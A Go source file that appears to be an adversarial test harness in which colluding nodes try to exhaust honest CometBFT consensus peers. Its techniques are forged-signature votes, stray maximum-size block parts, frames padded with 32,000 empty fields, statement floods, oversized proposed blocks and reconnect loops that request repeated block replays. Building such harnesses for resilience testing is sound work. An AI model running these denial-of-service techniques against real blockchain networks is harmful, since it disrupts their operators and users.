package obstruct

import (
	"bytes"
	"context"
	"crypto/ed25519"
	"crypto/tls"
	"encoding/binary"
	"io"
	"net"
	"slices"
	"time"

	"github.com/cometbft/cometbft/consensus"
	cstypes "github.com/cometbft/cometbft/consensus/types"
	"github.com/cometbft/cometbft/p2p"
	cmtcons "github.com/cometbft/cometbft/proto/tendermint/consensus"
	cmtproto "github.com/cometbft/cometbft/proto/tendermint/types"
	"github.com/cometbft/cometbft/types"

	"github.com/lanternwall/lanternwall/internal/sys/must"
	"github.com/lanternwall/lanternwall/internal/sys/wait"
	"github.com/lanternwall/lanternwall/internal/wire"
)

// This file does not try to stop the log. It tries to make the log cost as much as it can.

const statementChannel = 0x01

func newFrame(channel byte, payload []byte) []byte {
	return append(binary.BigEndian.AppendUint32(nil, uint32(channel)<<24|uint32(len(payload))), payload...)
}

func encode(message p2p.Wrapper) []byte { return must.Get(message.Wrap().(*cmtcons.Message).Marshal()) }

// fullBlock proposes a block with as many statements and bytes as it can hold.
func fullBlock(p *roundAttack) {
	if p.isProposer {
		p.propose(p.blockOf(slices.Repeat(types.Txs{p.Statement(2000)}, 512)), -1, p.honest...)
	}
}

// An exhaustion is one way to use up all that a victim will take from a peer's links. Each victim
// gets one exhaustion, from both colluders, so the busiest victim shows which is worst.
type exhaustion struct {
	junk func(o *Obstructor, height int64) []byte
	// replays makes the victim send a large block again and again. The wrapped server then hears no
	// votes from that victim, so not every exhaustion does this.
	replays bool
}

var exhaustions = []exhaustion{
	{(*Obstructor).forgedVote, true},
	{(*Obstructor).strayPart, true},
	{(*Obstructor).paddedMessage, false},
	{(*Obstructor).statement, false},
	{nil, true}, // see Relink
}

// exhaustionOf returns the exhaustion that a peer is under, if any. A colluder that is to propose
// full blocks must keep its links free for those blocks.
func (o *Obstructor) exhaustionOf(peer int) *exhaustion {
	if o.Exhaust == nil || !o.Exhaust() || o.On() || o.Keys[peer] != nil {
		return nil
	}
	place := peer - 1
	for colluder := range o.Keys {
		if colluder < peer {
			place--
		}
	}
	return &exhaustions[place%len(exhaustions)]
}

// forgedVote returns a vote that takes a signature check to refuse.
func (o *Obstructor) forgedVote(height int64) []byte {
	v := &types.Vote{Type: cmtproto.PrecommitType, Height: height, BlockID: junkBlock, Timestamp: time.Now().UTC(),
		ValidatorAddress: o.address(o.validators[0]), Signature: forgedSignature}
	return newFrame(consensus.VoteChannel, encode(&cmtcons.Vote{Vote: v.ToProto()}))
}

var (
	forgedSignature = ed25519.Sign(ed25519.NewKeyFromSeed(make([]byte, ed25519.SeedSize)), nil)
	zeros           = types.NewPartSetFromData(make([]byte, types.BlockPartSizeBytes), types.BlockPartSizeBytes)
	largestPart     = must.Get(zeros.GetPart(0).ToProto())
)

// strayPart returns a part of no block, which the victim hashes and writes to disk.
func (*Obstructor) strayPart(height int64) []byte {
	return newFrame(consensus.DataChannel, encode(&cmtcons.BlockPart{Height: height, Part: *largestPart}))
}

// paddedMessage returns a harmless message behind 32,000 empty messages, which a parser builds and
// drops.
func (*Obstructor) paddedMessage(height int64) []byte {
	last := encode(&cmtcons.HasVote{Height: height, Type: cmtproto.PrevoteType})
	return newFrame(consensus.StateChannel, slices.Concat(padding, last))
}

// padding is field 2 of a message, with no length, many times.
var padding = bytes.Repeat([]byte{2<<3 | 2, 0}, 32_000)

// statement returns a statement that no other victim is sent, so that every such statement ends up
// in a block.
func (o *Obstructor) statement(int64) []byte {
	return newFrame(statementChannel, append(make([]byte, 8), o.Statement(0)...))
}

// Height returns the height at which an honest server was last heard to be, and at least 1.
func (o *Obstructor) Height(peer int) int64 {
	o.mu.Lock()
	defer o.mu.Unlock()
	return max(o.positions[peer].height, 1)
}

// largestRecentBlock returns the height of the largest block that honest servers still pass on.
func (o *Obstructor) largestRecentBlock() (height int64) {
	o.mu.Lock()
	defer o.mu.Unlock()
	for h := max(o.lastStarted.height-40, 2); h < o.lastStarted.height-1; h++ {
		if o.sizes[h%int64(len(o.sizes))] >= o.sizes[height%int64(len(o.sizes))] || height == 0 {
			height = h
		}
	}
	return max(height, 2)
}

// roundStepFrame says that the sender is in a given round of a height. For each new round, a peer
// sends that height's block afresh.
func roundStepFrame(height int64, round int32) []byte {
	step := &cmtcons.NewRoundStep{Height: height, Round: round, Step: uint32(cstypes.RoundStepPropose)}
	return newFrame(consensus.StateChannel, encode(step))
}

// exhaust writes junk to a new link until a write fails. Whatever the exhaustion, it also sends
// statements.
func (o *Obstructor) exhaust(peer int, a *exhaustion, link io.Writer) {
	old, began := o.largestRecentBlock(), time.Now()
	var lastRequest, lastStatement time.Time
	for round := int32(0); o.exhaustionOf(peer) == a && (!a.replays || time.Since(began) < 2*time.Second); round++ {
		height := o.Height(peer)
		frames := a.junk(o, height)
		if a.replays && time.Since(lastRequest) > 5*time.Millisecond {
			frames, lastRequest = append(frames, roundStepFrame(old, round)...), time.Now()
		}
		if time.Since(lastStatement) > 10*time.Millisecond {
			frames, lastStatement = append(frames, o.statement(height)...), time.Now()
		}
		if _, err := link.Write(frames); err != nil {
			return
		}
	}
}

// Relink opens one link after another to a peer, if that is the peer's exhaustion. On each link it
// asks for a large block again and again, and reads nothing, so that the copies pile up.
func (o *Obstructor) Relink(ctx context.Context, peer int, address string, identity ed25519.PrivateKey) {
	if a := o.exhaustionOf(peer); a == nil || a.junk != nil {
		return
	}
	anyone := func(ed25519.PublicKey) bool { return true }
	config := must.Get(wire.PinnedTLS(identity, anyone, wire.LogProtocol(o.ID)))
	for ctx.Err() == nil && o.exhaustionOf(peer) != nil {
		raw, err := new(net.Dialer).DialContext(ctx, "tcp", address)
		if err != nil {
			return
		}
		time.AfterFunc(5*time.Second, func() { raw.Close() })
		link, old := tls.Client(raw, config), o.largestRecentBlock()
		link.Handshake()
		for round := range int32(25) {
			link.Write(roundStepFrame(old, round))
			wait.Sleep(ctx, time.Millisecond)
		}
	}
}
